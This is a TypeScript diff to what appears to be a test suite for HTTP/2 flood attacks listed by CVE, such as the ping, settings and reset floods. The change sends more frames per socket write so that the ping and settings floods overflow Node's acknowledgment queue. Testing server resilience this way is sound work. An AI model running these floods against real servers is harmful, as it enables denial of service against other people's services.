@@ -29,6 +29,8 @@ export interface Flood {
   /** Returns the frames to send in one round of the flood. `id` is an unused stream ID. */
   readonly round: (id: number, request: Fields) => readonly Buffer[];
   readonly rounds: number;
+  /** The number of rounds that are sent in one write to the socket. Default: 1,000. */
+  readonly roundsPerWrite?: number;
 }
 
 const whole = Flag.END_HEADERS | Flag.END_STREAM;
@@ -42,6 +44,11 @@ const field = block({ x: 'v'.repeat(100) });
 const malformed = { ':method': 'GET' };
 /** The number of rounds of a long flood. The flood stops earlier if the server disconnects. */
 const many = 30_000;
+/**
+ * The size of a flood that fills the server's queue of acknowledgments. Node's HTTP/2 server disconnects a client only
+ * if more than 1,000 acknowledgments are queued at once, so a single write must contain well over 1,000 frames.
+ */
+const fillsAckQueue = { rounds: many, roundsPerWrite: 5000 };
 
 export const floodsOfClients = {
   'data dribble (CVE-2019-9511)': {
@@ -52,7 +59,7 @@ export const floodsOfClients = {
   'ping flood (CVE-2019-9512)': {
     opening: none,
     round: () => [frame(FrameType.PING, 0, 0, Buffer.alloc(8))],
-    rounds: many,
+    ...fillsAckQueue,
   },
   'resource loop (CVE-2019-9513)': {
     opening: oneOpenStream,
@@ -60,7 +67,7 @@ export const floodsOfClients = {
     rounds: many,
   },
   'reset flood (CVE-2019-9514)': { opening: none, round: (id) => [headers(id, malformed)], rounds: many },
-  'settings flood (CVE-2019-9515)': { opening: none, round: () => [settings()], rounds: many },
+  'settings flood (CVE-2019-9515)': { opening: none, round: () => [settings()], ...fillsAckQueue },
   'zero-length headers (CVE-2019-9516)': {
     opening: none,
     round: (id, request) => [
@@ -132,7 +139,7 @@ export async function sendFlood(socket: Socket, flood: Flood, request: Fields): 
   for (let round = 0; round < flood.rounds && !stop.isOver;) {
     const batch: Buffer[] = [];
     do batch.push(...flood.round(201 + 2 * round, request));
-    while (++round % 1000 !== 0 && round < flood.rounds);
+    while (++round % (flood.roundsPerWrite ?? 1000) !== 0 && round < flood.rounds);
     socket.write(Buffer.concat(batch));
     await new Promise((resolve) => setImmediate(resolve));
   }
